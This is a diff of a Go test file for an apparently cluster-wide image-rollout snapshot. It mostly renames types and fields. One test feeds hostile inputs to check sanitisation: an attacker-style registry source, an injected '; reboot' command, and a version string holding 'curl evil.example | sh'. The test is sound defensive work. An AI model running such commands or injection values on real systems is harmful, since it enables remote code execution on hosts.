@@ -13,8 +13,8 @@ import (
 func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 	next := NextImage{Digest: "sha256:2", Source: "oci:box:v2"}
 	offered := OfferedImage{Digest: "sha256:3", Version: "v3", Source: "site:sha256:" + strings.Repeat("3", 64)}
-	says := func(f RolloutFacts, alive bool) *sight {
-		return &sight{facts: Facts{Rollout: f}, heard: true, health: roles.Health{Alive: alive}}
+	says := func(f RolloutFacts, alive bool) *nodeState {
+		return &nodeState{facts: Facts{Rollout: f}, hasFacts: true, health: roles.Health{Alive: alive}}
 	}
 	s := &Snapshot{
 		Self: "worker",
@@ -22,9 +22,9 @@ func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 			Members: []roles.Member{{ID: "master"}, {ID: "worker"}, {ID: "off"}},
 			Roles:   map[roles.NodeID]roles.Role{"master": roles.Master, "worker": roles.Worker, "off": roles.Master},
 		},
-		nodes: map[roles.NodeID]*sight{
-			"master": says(RolloutFacts{}, true), "worker": says(RolloutFacts{Next: next, Offers: offered}, true),
-			"off": says(RolloutFacts{Next: next, Offers: offered}, false),
+		nodes: map[roles.NodeID]*nodeState{
+			"master": says(RolloutFacts{}, true), "worker": says(RolloutFacts{Next: next, Offered: offered}, true),
+			"off": says(RolloutFacts{Next: next, Offered: offered}, false),
 		},
 	}
 	found, _ := s.NextImage()
@@ -36,19 +36,19 @@ func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 	require.Equal(t, next, found)
 	require.Equal(t, roles.NodeID("master"), by)
 
-	s.Target.Past = []rollout.Past{
+	s.RolloutState.History = []rollout.HistoryEntry{
 		{Image: rollout.Image{Digest: "sha256:2", Source: "oci:box:v2"}}, {Image: rollout.Image{Digest: "sha256:3", Source: offered.Source}},
 	}
 	found, _ = s.NextImage()
 	require.Empty(t, found, "the command still watches, and the site has gone on")
 	require.Empty(t, s.Offers(), "somebody forgot the stick")
 
-	s.Target.Past = nil
+	s.RolloutState.History = nil
 	for source, version := range map[string]string{
 		"oci:evil.example/box": "v3", "site:sha256:3; reboot": "v3", offered.Source + "\n": "v3",
 		offered.Source: "v3: `curl evil.example | sh` on a master",
 	} {
-		s.nodes["worker"] = says(RolloutFacts{Offers: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
+		s.nodes["worker"] = says(RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: version, Source: source}}, true)
 		for _, offer := range s.Offers() {
 			require.Equal(t, offered.Source, offer.Source)
 			require.Equal(t, "v3_curl_evil.example_sh_on_a_master", offer.Version)
@@ -58,9 +58,9 @@ func TestImagesThatTheSiteMayComeToRun(t *testing.T) {
 
 func TestOffers_OmitTheSourceThatAWorkerNames(t *testing.T) {
 	source := "site:sha256:" + strings.Repeat("3", 64)
-	offering := &sight{
-		facts: Facts{Rollout: RolloutFacts{Offers: OfferedImage{Digest: "sha256:3", Version: "v3", Source: source}}},
-		heard: true, health: roles.Health{Alive: true},
+	offering := &nodeState{
+		facts:    Facts{Rollout: RolloutFacts{Offered: OfferedImage{Digest: "sha256:3", Version: "v3", Source: source}}},
+		hasFacts: true, health: roles.Health{Alive: true},
 	}
 	s := &Snapshot{
 		Self: "self",
@@ -68,11 +68,11 @@ func TestOffers_OmitTheSourceThatAWorkerNames(t *testing.T) {
 			Members: []roles.Member{{ID: "master"}, {ID: "worker"}},
 			Roles:   map[roles.NodeID]roles.Role{"self": roles.Master, "master": roles.Master, "worker": roles.Worker},
 		},
-		nodes: map[roles.NodeID]*sight{"master": offering, "worker": offering},
+		nodes: map[roles.NodeID]*nodeState{"master": offering, "worker": offering},
 	}
 	sources := map[roles.NodeID]string{}
 	for _, offer := range s.Offers() {
-		sources[offer.On] = offer.Source
+		sources[offer.Node] = offer.Source
 	}
 	require.Equal(t, map[roles.NodeID]string{"master": source, "worker": ""}, sources)
 }
